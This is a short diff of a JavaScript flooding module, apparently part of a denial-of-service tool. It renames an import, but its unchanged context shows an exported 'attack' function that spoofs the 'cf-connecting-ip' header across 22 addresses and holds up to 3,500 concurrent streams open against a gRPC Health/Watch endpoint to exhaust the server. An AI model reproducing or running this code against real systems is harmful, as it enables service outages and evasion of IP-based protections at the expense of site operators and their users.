@@ -2,8 +2,8 @@
 
 /** @import { Target } from "../flood.mjs" */
 import { once, setMaxListeners } from "node:events";
-import { begin } from "../flood.mjs";
-import { frame } from "../raw.mjs";
+import { startRequest } from "../flood.mjs";
+import { frame } from "../raw_http.mjs";
 
 const ADDRESSES = 22;
 const STREAMS_MAX = 3_500;
@@ -23,7 +23,7 @@ export async function attack({ url, cut }) {
     const target = { url, cut, address, headers: { "cf-connecting-ip": address } };
     for (; open < STREAMS_MAX; open += 1) {
       const [response] = await once(
-        begin(target, `${url}/grpc.health.v1.Health/Watch`, BODY.length).end(BODY),
+        startRequest(target, `${url}/grpc.health.v1.Health/Watch`, BODY.length).end(BODY),
         "response",
       );
       response.on("error", () => {}).resume();
